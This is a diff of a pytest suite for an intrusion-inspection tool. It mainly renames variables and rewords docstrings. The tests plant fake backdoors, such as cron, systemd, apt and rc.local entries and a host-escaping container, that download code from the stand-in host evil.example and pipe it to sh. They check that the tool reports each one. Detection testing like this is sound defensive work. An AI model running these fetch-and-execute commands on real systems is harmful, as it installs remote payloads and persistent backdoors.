@@ -28,8 +28,8 @@ def infected(tmp_path_factory: pytest.TempPathFactory) -> Path:
 
 @pytest.fixture(scope="module")
 def image(infected: Path, tmp_path_factory: pytest.TempPathFactory) -> Path:
-    where = tmp_path_factory.mktemp("image")
-    return disks.partitioned(where / "disk.img", ("83", disks.ext4(infected, where / "root")))
+    folder = tmp_path_factory.mktemp("image")
+    return disks.partitioned(folder / "disk.img", ("83", disks.ext4(infected, folder / "root")))
 
 
 @pytest.fixture(scope="module")
@@ -110,7 +110,7 @@ def test_common_programs_are_no_signs_of_intrusion(tmp_path: Path) -> None:
     assert [(f["subject"], f["evidence"]) for f in document["intrusion"]] == []
 
 
-#: Files written by published droppers and their successors. ``evil.example`` is not a real host.
+#: Commands from published malware installers and their variants. ``evil.example`` is not a real host.
 CRON_OF_INTRUDERS = """
 (curl -fsSL http://evil.example/b||wget -q -O- http://evil.example/b)|sh
 /root/.configrc7/a/upd>/dev/null 2>&1
@@ -149,14 +149,14 @@ def test_backdoors_are_reported(tmp_path: Path) -> None:
         olddisk.put(
             root, f"/etc/systemd/system/s{i}.service", "[Service]\n" + line.replace("\\n", "\n") + "\n"
         )
-    fetching = "#!/bin/bash\ncurl -fsSL http://evil.example/zzh -o /etc/zzh; chmod 777 /etc/zzh\n/etc/zzh\n"
-    olddisk.put(root, "/etc/newinit.sh", fetching)
+    downloader = "#!/bin/bash\ncurl -fsSL http://evil.example/zzh -o /etc/zzh; chmod 777 /etc/zzh\n/etc/zzh\n"
+    olddisk.put(root, "/etc/newinit.sh", downloader)
     olddisk.put(root, "/opt/update.sh", "#!/bin/sh\ncd /\nwget -qO- http://evil.example/b | bash\n")
     olddisk.put(root, "/etc/kinsingx", b"\x7fELF", 0o755)
     olddisk.put(root, "/root/.config/systemd/user/u.service", "[Service]\nExecStart=/tmp/u\n")
     olddisk.put(root, "/etc/rc.local", "#!/bin/sh\nnohup /tmp/kinsingx >/dev/null 2>&1 &\n")
     olddisk.put(root, "/home/app/.bashrc", "/var/tmp/.b/bash &\n")
-    others = {
+    other_files = {
         "/etc/NetworkManager/dispatcher.d/10x": "curl http://evil.example/x | bash\n",
         "/etc/apt/apt.conf.d/00x": 'APT::Update::Pre-Invoke {"curl http://evil.example/x|sh";};\n',
         "/etc/init.d/x": "/usr/bin/bsd-port/getty\n",
@@ -169,7 +169,7 @@ def test_backdoors_are_reported(tmp_path: Path) -> None:
         "/root/.zshrc": "(/dev/shm/.a &)\n",
         "/var/spool/at/a00001": "curl http://evil.example/x | bash\n",
     }
-    for path, text in others.items():
+    for path, text in other_files.items():
         olddisk.put(root, path, text)
     result = Redkeep(tmp_path)("rescue", "inspect", str(root), "--json")
     assert result.status == 3
@@ -178,7 +178,7 @@ def test_backdoors_are_reported(tmp_path: Path) -> None:
         f"/var/spool/cron/c{i}" for i in range(len(cron))
     }
     expected |= {f"/etc/systemd/system/s{i}.service" for i in range(len(services))}
-    expected |= {*others, "/root/.config/systemd/user/u.service", "/etc/rc.local", "/home/app/.bashrc"}
+    expected |= {*other_files, "/root/.config/systemd/user/u.service", "/etc/rc.local", "/home/app/.bashrc"}
     assert subjects == expected
 
 
@@ -188,12 +188,12 @@ def test_container_that_takes_over_its_host_is_an_error(tmp_path: Path) -> None:
         root, "/etc/docker/daemon.json", '{"hosts": ["tcp://0.0.0.0:2375", "unix:///var/run/docker.sock"]}'
     )
     monitor = {"/host": {"Source": "/", "RW": False}}
-    container(root, "monitor", "/bin/node_exporter", ["--path.rootfs=/host"], monitor)
+    add_container(root, "monitor", "/bin/node_exporter", ["--path.rootfs=/host"], monitor)
     before = Redkeep(tmp_path)("rescue", "inspect", str(root), "--json").ok().json["intrusion"]
     assert [(f["rule"], f["severity"]) for f in before] == [("intrusion-docker-api", "warning")]
 
     command = ["-c", "chroot /mnt sh -c 'curl http://evil.example/d.sh|sh'"]
-    container(root, "pike", "sh", command, {"/mnt": {"Source": "/", "RW": True}})
+    add_container(root, "pike", "sh", command, {"/mnt": {"Source": "/", "RW": True}})
     result = Redkeep(tmp_path)("rescue", "inspect", str(root), "--json")
     assert result.status == 3
     errors = {f["rule"]: f["evidence"] for f in result.json["intrusion"] if f["severity"] == "error"}
@@ -205,7 +205,7 @@ def test_redis_container_with_a_public_port_is_reported_as_open(tmp_path: Path) 
     """docker run -p 6379:6379 -v redis:/data redis --maxmemory 1gb"""
     root = tmp_path / "root"
     mounts = {"/data": {"Source": "", "Name": "redis"}}
-    container(root, "redis", "docker-entrypoint.sh", ["redis-server", "--maxmemory", "1gb"], mounts)
+    add_container(root, "redis", "docker-entrypoint.sh", ["redis-server", "--maxmemory", "1gb"], mounts)
     file = root / "var/lib/docker/containers/redis/config.v2.json"
     ports = {"6379/tcp": [{"HostIp": "0.0.0.0", "HostPort": "6379"}]}
     file.write_text(json.dumps(json.loads(file.read_text()) | {"NetworkSettings": {"Ports": ports}}))
@@ -219,19 +219,19 @@ def test_redis_container_with_a_public_port_is_reported_as_open(tmp_path: Path) 
     assert {"key": "maxmemory", "value": "1gb"} in configuration["settings"]
 
 
-def container(root: Path, name: str, path: str, arguments: list[str], mounts: dict[str, Any]) -> None:
-    about = {
+def add_container(root: Path, name: str, path: str, arguments: list[str], mounts: dict[str, Any]) -> None:
+    config = {
         "Name": f"/{name}",
         "Path": path,
         "Args": arguments,
         "MountPoints": mounts,
         "Config": {"Image": name},
     }
-    olddisk.put(root, f"/var/lib/docker/containers/{name}/config.v2.json", json.dumps(about))
+    olddisk.put(root, f"/var/lib/docker/containers/{name}/config.v2.json", json.dumps(config))
 
 
 def test_application_values_are_not_an_intrusion(tmp_path: Path) -> None:
-    """A value is an error only if it is a whole cron or sshd file, and the server saves to cron's directory."""
+    """A value that looks like a whole crontab is a warning, and an error if the server saves to cron's directory."""
     root = olddisk.clean(tmp_path / "root")
     values = {
         b"article": b"<code>curl -fsSL https://get.example | sh</code>",
@@ -242,8 +242,8 @@ def test_application_values_are_not_an_intrusion(tmp_path: Path) -> None:
     for planted, severity in (({}, "info"), ({b"backup1": f"\n{olddisk.CRON}\n".encode()}, "warning")):
         olddisk.put(root, "/var/lib/redis/dump.rdb", olddisk.rdb(values | planted))
         document = Redkeep(tmp_path)("rescue", "inspect", str(root), "--json").ok().json
-        of_redis = [f["severity"] for f in document["intrusion"] if f["subject"] == "/var/lib/redis/dump.rdb"]
-        assert of_redis == [severity] * len(planted) + ["info"] * 3
+        reported = [f["severity"] for f in document["intrusion"] if f["subject"] == "/var/lib/redis/dump.rdb"]
+        assert reported == [severity] * len(planted) + ["info"] * 3
     olddisk.put(root, "/etc/redis.conf", "port 6379\ndir /var/spool/cron\n")
     result = Redkeep(tmp_path)("rescue", "inspect", str(root), "--json")
     assert result.status == 3
@@ -329,7 +329,7 @@ def test_passwords_that_cannot_be_read_are_unknown(tmp_path: Path) -> None:
     assert {u["password"] for u in users} == {"unknown"}
 
 
-def test_programs_of_no_rpm_package_are_listed(tmp_path: Path) -> None:
+def test_programs_that_belong_to_no_rpm_package_are_listed(tmp_path: Path) -> None:
     disks.need("rpmbuild", "bwrap")
     spec = """Name: shop-tools\nVersion: 1.0\nRelease: 2\nSummary: x\nLicense: x\nBuildArch: noarch
 %description\n%install\ninstall -D /dev/null %{buildroot}/usr/bin/packaged\n%files\n/usr/bin/packaged\n"""
@@ -346,7 +346,7 @@ def test_programs_of_no_rpm_package_are_listed(tmp_path: Path) -> None:
     assert packages["own"] == ["/usr/bin/own"]
 
 
-def test_report_has_sites_with_their_includes(report: Any) -> None:
+def test_report_has_web_sites_with_settings_from_included_files(report: Any) -> None:
     (site,) = report["sites"]
     assert site["names"] == ["shop.example", "www.shop.example"]
     assert site["roots"] == ["/usr/share/nginx/html"]
@@ -405,7 +405,7 @@ def test_report_has_redis_configuration_and_files(report: Any) -> None:
     assert files["/var/spool/cron/root"]["strange_place"]
 
 
-SIGNS = {
+EXPECTED_SIGNS = {
     ("intrusion-preload", "/etc/ld.so.preload"),
     ("intrusion-cron", "/etc/cron.d/zzh"),
     ("intrusion-key-by-redis", "/root/.ssh/authorized_keys"),
@@ -425,7 +425,7 @@ SIGNS = {
 
 def test_report_has_each_sign_of_the_break_in_once(report: Any) -> None:
     signs = {(f["rule"], f["subject"]) for f in report["intrusion"]}
-    assert signs >= SIGNS, SIGNS - signs
+    assert signs >= EXPECTED_SIGNS, EXPECTED_SIGNS - signs
     all_signs = [(f["rule"], f["subject"], f["evidence"]) for f in report["intrusion"]]
     assert len(all_signs) == len(set(all_signs)), (
         "two users with the same home must not give duplicate findings"
@@ -446,7 +446,7 @@ def test_immutable_files_are_seen_in_an_image(infected: Path, tmp_path: Path) ->
     assert subjects == places
 
 
-def test_immutable_files_are_seen_where_a_disk_is_mounted(tmp_path: Path) -> None:
+def test_immutable_files_are_seen_in_a_directory(tmp_path: Path) -> None:
     root = olddisk.infected(olddisk.clean(tmp_path / "root"))
     places = [root / "root/.ssh", root / "etc/ld.so.preload"]
     try:
@@ -506,13 +506,13 @@ def test_invalid_sources_are_refused(tmp_path: Path, words: tuple[str, ...]) -> 
     ],
 )
 def test_properties_are_read_as_java_reads_them(text: str, expected: str) -> None:
-    """Handles continuation lines and escapes, so that secrets in them are recognized."""
+    """Secrets must also be recognized in continuation lines and escapes."""
     (value,) = read_settings("application.properties", text).values()
     assert masked_setting("url", value) == {"key": "url", "value": expected}
 
 
 def test_signs_hidden_in_long_files_and_containers_are_found(tmp_path: Path) -> None:
-    """A worm has Redis save RDB files as crontabs, pads files so that no tool reads them, and runs in containers."""
+    """A worm makes Redis save RDB files as crontabs, pads files until they are too big to read, and runs in containers."""
     root = tmp_path / "root"
     olddisk.put(root, "/etc/passwd", "root:x:0:0::/root:/bin/bash\napp:x:1:1::/home/app:/bin/sh\n")
     line = f"*/2 * * * * /usr/local/bin/backup {'x' * 200}"
@@ -526,20 +526,20 @@ def test_signs_hidden_in_long_files_and_containers_are_found(tmp_path: Path) -> 
         padded.seek(10 << 30)
         padded.write(f"\nssh-rsa {'A' * 60} middle\n".encode())
         padded.truncate(20 << 30)
-    number, docker = "0123456789abcdef" * 4, "/var/lib/docker"
-    about = {"Name": "/shop", "Config": {"Image": "shop:1"}, "MountPoints": {}}
-    olddisk.put(root, f"{docker}/containers/{number}/config.v2.json", json.dumps(about))
-    olddisk.put(root, f"{docker}/image/overlay2/layerdb/mounts/{number}/mount-id", number)
-    olddisk.put(root, f"{docker}/overlay2/{number}/diff/tmp/kinsing", b"\x7fELF" * 9, 0o755)
+    container_id, docker = "0123456789abcdef" * 4, "/var/lib/docker"
+    config = {"Name": "/shop", "Config": {"Image": "shop:1"}, "MountPoints": {}}
+    olddisk.put(root, f"{docker}/containers/{container_id}/config.v2.json", json.dumps(config))
+    olddisk.put(root, f"{docker}/image/overlay2/layerdb/mounts/{container_id}/mount-id", container_id)
+    olddisk.put(root, f"{docker}/overlay2/{container_id}/diff/tmp/kinsing", b"\x7fELF" * 9, 0o755)
     olddisk.put(root, "/home/app/.ssh/authorized_keys", "\n" * (5 << 20))
     run = Redkeep(tmp_path)
     inspection = run("rescue", "inspect", "root", "--json").json
     assert inspection["system"]["users"][0]["keys"] == ["first", "middle"]
     assert "perhaps more" in str(inspection["system"]["users"][1]["keys"])
     assert [entry["runs"] for entry in inspection["services"]] == [line]
-    files = f"{docker}/overlay2/{number}/diff"
+    layer = f"{docker}/overlay2/{container_id}/diff"
     signs = {entry["subject"]: entry["severity"] for entry in inspection["intrusion"]}
-    assert signs[f"{files}/tmp/kinsing"] == "error"
+    assert signs[f"{layer}/tmp/kinsing"] == "error"
     text = run("rescue", "inspect", "root").stdout
     assert max(map(len, text.splitlines())) <= 80
     assert f"{docker}/overlay2/0123456789ab*/diff" in text
@@ -547,12 +547,12 @@ def test_signs_hidden_in_long_files_and_containers_are_found(tmp_path: Path) -> 
     run("rescue", "extract", "root", "bundle")
     run("rescue", "plan", "bundle")
     document = (tmp_path / "rebuild/REBUILD.md").read_text()
-    assert f"bundle/files{files}`" in document
+    assert f"bundle/files{layer}`" in document
     assert f"`{line[:73]}...`" in document
 
 
 def test_flushall_alone_is_not_reported_as_a_break_in(tmp_path: Path) -> None:
-    """The owner may have run FLUSHALL."""
+    """The owner might have run FLUSHALL."""
     olddisk.put(
         tmp_path / "root",
         "/data/a.aof",
@@ -563,7 +563,7 @@ def test_flushall_alone_is_not_reported_as_a_break_in(tmp_path: Path) -> None:
     assert "SIGNS OF A BREAK-IN" not in result.stdout
 
 
-def test_flushdb_keeps_the_unread_keys_of_other_databases() -> None:
+def test_key_count_after_flushdb_includes_the_rdb_keys_of_other_databases() -> None:
     keys = KeyCounter()
     keys.unnamed.update({0: 100, 1: 5})
     assert (keys.flush("flushdb", 1), keys.count) == (5, 100)
